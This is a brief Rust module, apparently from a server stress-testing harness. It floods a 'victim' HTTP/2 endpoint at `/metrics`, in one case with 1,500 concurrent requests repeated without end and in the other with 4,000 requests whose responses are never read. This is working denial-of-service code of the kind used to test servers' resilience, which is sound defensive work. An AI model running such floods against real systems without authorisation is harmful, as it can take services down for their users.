//! Floods `/metrics` with concurrent requests over plaintext HTTP/2.

use super::victim::Victim;
use super::wire::Wire;

const PAGES: u64 = 1_500;
const UNREAD_PAGES: u64 = 4_000;

/// Sends 1,500 concurrent requests, reads the responses, and repeats.
pub async fn run(victim: &Victim) {
    let asks = |mut wire: Wire| async move {
        loop {
            (0..PAGES).for_each(|_| wire.get("/metrics"));
            wire.send().await?;
            wire.read(PAGES).await?;
        }
    };
    victim.over(1, asks).await;
}

/// Sends 4,000 requests and never reads the responses.
pub async fn run_unread(victim: &Victim) {
    let asks = |mut wire: Wire| async move {
        (0..UNREAD_PAGES).for_each(|_| wire.get("/metrics"));
        wire.send().await?;
        wire.linger().await
    };
    victim.over(1, asks).await;
}
